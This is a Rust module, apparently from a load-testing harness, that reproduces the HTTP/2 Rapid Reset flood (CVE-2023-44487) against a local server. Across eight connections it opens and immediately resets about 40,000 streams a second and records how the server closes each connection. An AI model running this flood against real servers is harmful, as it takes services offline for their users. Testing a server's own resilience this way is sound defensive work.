//! Streams that are opened and reset at once, in floods (CVE-2023-44487).

use std::time::Duration;

use tokio::io::AsyncWriteExt;
use tokio::net::TcpStream;
use tokio::task::JoinSet;

use super::frames::{self, FrameReader, ServerFrame};
use super::responses::KindResponses;
use crate::load::Ports;

const CONNECTIONS: u32 = 8;
const STREAMS: u32 = 100;
pub(super) const SENT: &str = "streams opened and reset";
/// The interval between two floods on one connection. This makes 5,000 streams a second on each,
/// and 40,000 in total.
const FLOOD_EVERY: Duration = Duration::from_millis(20);
/// The backoff before a closed connection is replaced.
const BACKOFF: Duration = Duration::from_millis(100);
const LAST_STREAM: u32 = 1 << 30;

pub(super) fn join(ports: Ports, responses: &KindResponses, crowd: &mut JoinSet<()>) {
    for number in 0..CONNECTIONS {
        let responses = responses.clone();
        // Both ports speak HTTP/2.
        let port = if number % 2 == 0 { ports.grpc } else { ports.http };
        crowd.spawn(async move {
            tokio::time::sleep(FLOOD_EVERY * number / CONNECTIONS).await;
            loop {
                let ended = flood(port, &responses).await.unwrap_or_else(|_| "broken off".into());
                responses.note(ended);
                tokio::time::sleep(BACKOFF).await;
            }
        });
    }
}

/// Runs until the server ends the connection, and returns how it did so.
async fn flood(port: u16, responses: &KindResponses) -> anyhow::Result<String> {
    let stream = TcpStream::connect(("127.0.0.1", port)).await?;
    stream.set_nodelay(true)?;
    let (mut from, mut to) = stream.into_split();
    let mut bytes = frames::PREFACE.to_vec();
    frames::settings(&mut bytes);
    let block = frames::export_block();
    let mut next = 1;
    let mut due = tokio::time::interval(FLOOD_EVERY);
    let mut reader = FrameReader::default();
    loop {
        tokio::select! {
            received = reader.next(&mut from) => match received {
                None => return Ok("closed".into()),
                Some(ServerFrame::GoAway { code }) => return Ok(format!("GOAWAY {code}")),
                Some(received) => frames::reply(received, &mut to).await?,
            },
            _ = due.tick(), if next < LAST_STREAM => {
                for stream in (next..).step_by(2).take(STREAMS as usize) {
                    frames::headers(stream, &block, &mut bytes);
                    frames::reset(stream, &mut bytes);
                }
                next += 2 * STREAMS;
                to.write_all(&bytes).await?;
                responses.add(SENT, STREAMS.into());
                bytes.clear();
            }
        }
    }
}
